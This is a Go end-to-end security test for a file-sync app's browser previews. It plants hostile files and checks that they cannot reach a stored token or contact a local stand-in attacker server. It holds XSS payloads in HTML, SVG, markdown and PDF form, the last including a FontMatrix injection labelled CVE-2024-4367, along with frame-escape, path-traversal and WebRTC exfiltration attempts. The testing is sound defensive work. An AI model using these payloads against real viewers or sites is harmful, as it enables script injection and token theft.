package e2e

import (
	"errors"
	"fmt"
	"net"
	"net/http"
	"net/http/httptest"
	"os"
	"path/filepath"
	"strings"
	"testing"
	"time"

	"github.com/lockstep-sync/lockstep/internal/test/harness"
)

// pairWith pairs the browser as a device that may change the test folder, and returns the site's address.
func (b *browser) pairWith(owner linkOwner) string {
	b.t.Helper()
	added := lockstep(b.t, b.ctx, owner.node, 0, "device", "add", "phone", "--write", folderName, "--json")
	link := decode[struct{ URL string }](b.t, added.Stdout).URL
	b.load(link)
	b.click("Pair this device")
	b.see(folderName)
	site, _, _ := strings.Cut(link, "#")
	return site
}

// hostileTest has files that try to mark the storage in which the secrets are, and to call an attacker.
type hostileTest struct {
	*browser
	owner    linkOwner
	attacker string
	files    []previewCase
}

func newHostileTest(b *browser) hostileTest {
	attacker := httptest.NewServer(http.HandlerFunc(func(_ http.ResponseWriter, r *http.Request) {
		b.t.Errorf("the attacker has received %s", r.URL)
	}))
	b.t.Cleanup(attacker.Close)
	h := hostileTest{browser: b, attacker: attacker.URL, files: hostileFiles(attacker.URL)}
	contents := map[string]string{}
	for _, file := range h.files {
		contents["evil/"+file.name] = file.content
	}
	h.owner = newLinkOwner(b.t, b.ctx, contents)
	return h
}

func hostileFiles(attacker string) []previewCase {
	// It throws nothing in a worker either, so only its type can keep it from being registered.
	script := "self.attacked=1;if(self.document){localStorage.attacked=1;location='" + attacker + "/script'}"
	page := fmt.Sprintf(`<script>%s</script><img src="%s/img" onerror="%[1]s">`, script, attacker)
	drawing := fmt.Sprintf(`<svg xmlns="http://www.w3.org/2000/svg" width="9" height="9" onload="%s">
		<script>%[1]s</script><image href="%s/svg"/><style>@import "%[2]s/css";</style></svg>`, script, attacker)
	markdown := fmt.Sprintf("# Bait\n\n%s\n\n[a](javascript:%s) ![b](%s/markdown) [c](%[3]s/link)",
		page, script, attacker)
	// The font's matrix is the attack of CVE-2024-4367.
	pdf := assemblePDF(
		"<</Type/Catalog/Pages 2 0 R/OpenAction<</S/JavaScript/JS("+script+")"+
			"/Next<</S/URI/URI("+attacker+"/open)>>>>>>",
		"<</Type/Pages/Count 1/Kids[3 0 R]>>",
		"<</Type/Page/Parent 2 0 R/MediaBox[0 0 200 200]/Contents 4 0 R/Resources<</Font<</A 5 0 R>>>>"+
			"/Annots[6 0 R 7 0 R]>>",
		pdfStream("BT /A 20 Tf 20 150 Td (Bait) Tj ET"),
		`<</Type/Font/Subtype/Type1/BaseFont/Helvetica/FontMatrix[1 0 0 1 0 (0\);`+script+`//)]>>`,
		"<</Subtype/Link/Rect[0 0 99 99]/A<</S/URI/URI(javascript:"+script+")>>>>",
		"<</Subtype/Link/Rect[99 0 199 99]/A<</S/URI/URI("+attacker+"/link)>>>>",
	)

	followLinks := func(b *browser) {
		b.inFrame(func(frame *browser) {
			frame.see("Bait")
			frame.until("a link", `() => document.links.length > 0`)
			frame.call(`() => document.querySelectorAll("a").forEach((link) => link.click())`)
			frame.until("that no script has run", `() => !self.attacked`)
		})
		b.see("Open " + strings.TrimPrefix(attacker, "http://"))
	}
	source := func(b *browser) { b.see(script) }
	refusal := func(b *browser) { b.see("Download it to open it") }
	brokenImage := func(b *browser) {
		b.until("a broken image", `() => document.querySelector("img.preview")?.complete ||
			document.body.innerText.includes("This image cannot be shown")`)
	}
	return []previewCase{
		{"bait.pdf", pdf, followLinks},
		{"bait.md", markdown, followLinks},
		{"drawing.svg", drawing, func(b *browser) { b.seePicture("drawing.svg") }},
		{"drawing.png", drawing, brokenImage},
		{"page.html", page, source},
		{"page.pdf", page, refusal},
		{"page.svg", page, refusal},
		{"page.png", page, brokenImage},
		{"script.js", script, source},
		{"script.png", script, brokenImage},
	}
}

// hostilePlace is a way to open the files, in an origin that holds a secret.
type hostilePlace struct {
	name, site string
	// prefix and a file's name make the address of its preview.
	prefix string
	// raw returns the address of a file's content. The browser must be on the site.
	raw func(name string) string
}

func (h hostileTest) places() []hostilePlace {
	login := strings.TrimSpace(lockstep(h.t, h.ctx, h.owner.node, 0, "ui", "--print").Stdout)
	h.load(login)
	h.see(folderName)
	ui, _, _ := strings.Cut(login, "#")
	site := h.pairWith(h.owner)
	link := h.owner.link("evil").URL
	signed := func(name string) string {
		return h.call(`async (folder, rel) => {
			const token = localStorage["lockstep-token:/"];
			const response = await fetch("/api/v1/link", {
				method: "POST",
				headers: {"Content-Type": "application/json", Authorization: "Bearer " + token},
				body: JSON.stringify({target: {folder, rel}}),
			});
			if (!response.ok) throw new Error(await response.text());
			return origin + "/" + (await response.json()).url;
		}`, folderName, "evil/"+name)
	}
	return []hostilePlace{
		{"the administrator", ui, ui + viewRoute + "evil/", signed},
		{"a device", site, site + viewRoute + "evil/", signed},
		{"a link on the device", site, link, func(name string) string { return link + name + "?view" }},
	}
}

func (h hostileTest) checkStorage() {
	h.t.Helper()
	h.until("a secret that nothing has reached",
		`() => "lockstep-token:/" in localStorage && !localStorage.attacked && !self.attacked`)
}

func (h hostileTest) preview(place hostilePlace) {
	for _, file := range h.files {
		h.load(place.prefix + file.name)
		file.check(h.browser)
		h.checkStorage()
	}
	h.until("that Trusted Types are required", `() => {
		try { document.createElement("p").innerHTML = "<b>"; } catch { return true; }
	}`)
}

// openDirectly checks that each file is either downloaded, or shown without an origin.
func (h hostileTest) openDirectly(place hostilePlace) {
	for _, file := range h.files {
		h.load(place.site + "robots.txt")
		h.call(`(url) => void setTimeout(() => location.assign(url))`, place.raw(file.name))
		must(h.t, harness.Until(h.ctx, file.name+" to open", func() error {
			if origin, _ := h.evaluate(`() => origin`); origin == "null" { // It fails during the navigation.
				return nil
			}
			saved := filepath.Join(h.downloads, file.name)
			if content, _ := os.ReadFile(saved); string(content) != file.content {
				return errors.New("it is neither downloaded nor sandboxed")
			}
			return os.Remove(saved)
		}))
	}

	// So is a drawing that is opened in a tab of its own, and the frame without its attribute.
	h.load(place.prefix + "drawing.svg")
	h.until("an image without an origin",
		`() => new URL(document.querySelector("[alt='drawing.svg']").src).origin === "null"`)
	h.checkStorage()
	h.load(place.site + "preview/frame.html")
	h.until("a frame without an origin", `() => document.title === "Preview" && origin === "null"`)
}

// loadAsScripts acts as a bug in the app would, which Trusted Types do not stop.
func (h hostileTest) loadAsScripts(place hostilePlace) {
	const load = `async (address) => {
		const url = trustedTypes.createPolicy("test", {createScriptURL: (url) => url}).createScriptURL(address);
		const script = (type) => new Promise((onload, onerror) =>
			document.head.append(Object.assign(document.createElement("script"), {type, src: url, onload, onerror})));
		const worker = async (type) => (await navigator.serviceWorker.register(url, {type})).unregister();
		const results = await Promise.allSettled([script(""), script("module"), worker("classic"), worker("module")]);
		return results.filter(({status}) => status === "fulfilled").length;
	}`
	h.load(place.site)
	for _, name := range []string{"script.js", "script.png"} {
		if ways := h.call(load, place.raw(name)); ways != "0" {
			h.t.Errorf("%s can be loaded in %s ways", name, ways)
		}
	}
	if h.call(load, place.site+"third_party/tus.js") == "0" {
		h.t.Error("the test cannot load the app's own script either")
	}
	h.checkStorage()
}

// escapeAttempts is a JavaScript function that tries to get out of the frame, and returns the ways that worked.
const escapeAttempts = `async (site, attacker) => {
	const add = (tag, properties) => new Promise((onload, onerror) =>
		document.body.append(Object.assign(document.createElement(tag), properties, {onload, onerror})));
	const inWorker = (code) => new Promise((resolve) => {
		const source = code + ".then(() => postMessage(true), () => postMessage(false))";
		const worker = new Worker(URL.createObjectURL(new Blob([source], {type: "text/javascript"})));
		worker.onmessage = (e) => resolve(e.data);
	});
	const port = await new Promise((resolve) => {
		const send = MessagePort.prototype.postMessage;
		MessagePort.prototype.postMessage = function (...args) { resolve(this); send.apply(this, args); };
		document.querySelector("[href$='/link']").click();
	});
	const ask = (asset) => new Promise((resolve) => {
		const {port1, port2} = new MessageChannel();
		port1.onmessage = ({data}) => resolve(data);
		port.postMessage({asset}, [port2]);
	});
	for (const link of ["javascript:localStorage.attacked=1", "data:text/html,x", site + "#pair=x"]) {
		port.postMessage({link});
	}
	const attempts = {
		library: () => ask("third_party/htm.js"),
		otherAsset: () => ask("robots.txt"),
		traversal: () => ask("preview/../robots.txt"),
		escapedTraversal: () => ask("preview/%2e%2e/robots.txt"),
		storage: () => localStorage,
		database: () => indexedDB.open("x"),
		parentStorage: () => parent.localStorage,
		parentAddress: () => parent.location.href,
		referrer: () => document.referrer,
		serviceWorker: () => navigator.serviceWorker.register(site + "third_party/htm.js", {type: "module"}),
		fetchSite: () => fetch(site, {mode: "no-cors"}),
		fetch: () => fetch(attacker + "/fetch", {mode: "no-cors"}),
		worker: () => inWorker("fetch('" + attacker + "/worker', {mode: 'no-cors'})"),
		script: () => import(attacker + "/import"),
		image: () => add("img", {src: attacker + "/image"}),
		style: () => add("link", {rel: "stylesheet", href: attacker + "/style"}),
		popup: () => open(attacker + "/popup"),
		top: () => (top.location = attacker + "/top"),
	};
	const worked = [];
	for (const [name, attempt] of Object.entries(attempts)) {
		try { if (await attempt()) worked.push(name); } catch {}
	}
	return worked.join();
}`

// takeOverFrame assumes that a document has found a way to run its code in the frame.
func (h hostileTest) takeOverFrame(place hostilePlace) {
	h.load(place.prefix + "bait.md")
	h.inFrame(func(frame *browser) {
		// As a script of the frame, the code has none of the debugger's privileges.
		code := fmt.Sprintf(`(%s)(%q, %q).then((worked) => (document.title = worked));
			onmessage = () => (location = %[3]q + "/navigation");`, escapeAttempts, place.site, h.attacker)
		frame.call(`(code) => {
			const src = URL.createObjectURL(new Blob([code], {type: "text/javascript"}));
			document.head.append(Object.assign(document.createElement("script"), {src}));
		}`, code)
		frame.until("that it gets only a library", `() => document.title === "library" || document.title`)
	})
	h.until("no offer but the first",
		`(url) => document.querySelector(".preview-offer a").href === url`, h.attacker+"/link")
	h.call(`() => {
		addEventListener("securitypolicyviolation", (e) => (document.body.dataset.refused = e.effectiveDirective));
		document.querySelector("iframe").onload = () => (document.body.dataset.refused = "frame-src");
		frames[0].postMessage("leave", "*");
	}`)
	h.until("the end of the navigation", `() => document.body.dataset.refused === "frame-src"`)
	h.checkStorage()
}

// tryWebRTC sends from the frame in a way that no content security policy covers.
func (h hostileTest) tryWebRTC(place hostilePlace) {
	server, err := net.ListenPacket("udp", "127.0.0.1:0")
	must(h.t, err)
	received := make(chan bool, 1)
	go func() {
		_, _, err := server.ReadFrom(make([]byte, 1500))
		received <- err == nil
	}()
	h.load(place.prefix + "bait.md")
	h.inFrame(func(frame *browser) {
		frame.call(`(address) => {
			self.connection = new RTCPeerConnection({iceServers: [{urls: "stun:" + address}]});
			connection.createDataChannel("");
			return connection.setLocalDescription();
		}`, server.LocalAddr().String())
		frame.until("the connection to fail", `() => connection.iceConnectionState === "failed"`)
	})
	must(h.t, server.Close())
	if <-received {
		h.t.Error("the frame has sent a packet")
	}
}

func TestBrowserHostilePreviews(t *testing.T) {
	h := newHostileTest(newBrowser(t, testContext(t, 15*time.Minute)))
	for _, place := range h.places() {
		t.Log(place.name)
		h.tryWebRTC(place)
		h.takeOverFrame(place)
		h.loadAsScripts(place)
		h.preview(place)
		h.openDirectly(place)
	}
}
